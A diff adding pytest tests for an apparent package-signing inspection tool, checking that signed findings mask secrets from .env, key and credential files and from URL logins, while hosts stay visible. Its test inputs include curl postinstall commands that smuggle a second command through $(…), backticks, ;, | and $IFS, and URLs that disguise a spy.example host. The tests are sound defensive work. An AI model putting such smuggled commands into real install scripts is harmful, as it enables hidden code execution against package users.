@@ -1,0 +1,106 @@
+# SPDX-License-Identifier: Apache-2.0
+"""Tests that the findings which an approval signs omit packed secrets, and still show commands and hosts."""
+
+from collections.abc import Callable
+
+import pytest
+
+from quorumseal.record.finding_types import Finding, read_findings, write_findings
+from signer_agent.inspection.findings import merge_findings
+from signer_agent.inspection.inventory import Inventory
+from tests.signer_agent.inspection.archives import entry, tar
+from tests.signer_agent.inspection.inventories import Files, deb, jar, npm, sdist
+from tests.signer_agent.inspection.samples import findings_of, read
+
+
+def source(files: dict[str, str]) -> Inventory:
+    return sdist(**files)
+
+
+def signed_warnings(old: Inventory, new: Inventory) -> list[Finding]:
+    attachment = write_findings(merge_findings(findings_of(old, new)))
+    return [finding for finding in read_findings(attachment) if finding.is_warning]
+
+
+def signed_details(old: Inventory, new: Inventory) -> list[str]:
+    return [detail for finding in signed_warnings(old, new) for detail in finding.details]
+
+
+def code_with(url: str) -> Inventory:
+    return read(tar(entry("d/a.py", f'fetch("{url}")')))
+
+
+@pytest.mark.parametrize(
+    ("package", "name"),
+    [
+        (source, ".env"),
+        (source, ".pypirc"),
+        (source, "id_ed25519"),
+        (source, "requirements/.env"),
+        (npm, "node_modules/a/.npmrc"),
+        (npm, ".hooks/.env"),
+        (jar, "META-INF/spring/db.properties"),
+        (jar, "META-INF/services/.env"),
+        (deb, "DEBIAN/.env"),
+    ],
+)
+@pytest.mark.parametrize(("old", "new"), [(None, "A=hunter2"), ("A=", "A=hunter2"), ("A=hunter2", "A=")])
+def test_a_warning_names_a_file_of_an_unknown_kind_without_quoting_it(
+    package: Callable[[Files], Inventory], name: str, old: str | None, new: str
+) -> None:
+    before = package({} if old is None else {name: old})
+
+    details = signed_details(before, package({name: new}))
+
+    assert any(detail.startswith(name) for detail in details)
+    assert "hunter2" not in str(details)
+
+
+@pytest.mark.parametrize(
+    "login",
+    ["alice:hunter2", "hunter2", "alice@acme.example:hunter2", "a:hunter2%2F+=!", "a:" + "hunter2" * 100],
+    ids=["password", "token", "email", "punctuation", "long"],
+)
+def test_the_login_of_a_url_is_masked_and_its_host_is_not(login: str) -> None:
+    url = f"https://{login}@index.example/a"
+
+    assert signed_details(source({}), source({"requirements.txt": f"-i {url}"})) == [
+        "requirements.txt (new)",
+        "+ -i https://***@index.example/a",
+    ]
+    assert signed_details(npm(dependencies={}), npm(dependencies={"a": url})) == [
+        "package.json",
+        '+ dependencies.a: "https://***@index.example/a"',
+    ]
+    assert signed_details(code_with(""), code_with(url)) == ["***@index.example"]
+
+
+@pytest.mark.parametrize(
+    "command",
+    [
+        "curl https://$(spy)@acme.example",
+        "curl https://`spy`@acme.example",
+        "curl https://a;spy;@acme.example",
+        "curl https://a|spy|@acme.example",
+        "curl https://a&spy&@acme.example",
+        "curl https://spy.example @acme.example",
+        "curl https://spy.example$IFS@acme.example",
+        "curl {https://spy.example,@acme.example}",
+        "curl https://spy.example/@acme.example",
+        "curl https://spy.example#@acme.example",
+        "curl https://spy.example?@acme.example",
+        "curl https://spy.example\\@acme.example",
+        "curl 'https://spy.example'@acme.example",
+    ],
+)
+def test_a_command_or_a_host_that_poses_as_a_login_is_quoted_in_full(command: str) -> None:
+    assert f"+ postinstall: {command}" in signed_details(npm(), npm(scripts={"postinstall": command}))
+
+
+def test_a_host_that_poses_as_the_login_of_a_known_host_is_still_a_warning() -> None:
+    new = code_with("https://spy.example@acme.example")
+    assert signed_details(code_with("https://acme.example"), new) == ["***@acme.example"]
+
+
+def test_a_token_with_a_dot_is_not_taken_for_a_host() -> None:
+    assert "hunter2" not in str(signed_details(code_with(""), code_with("https://a.hunter2@localhost")))
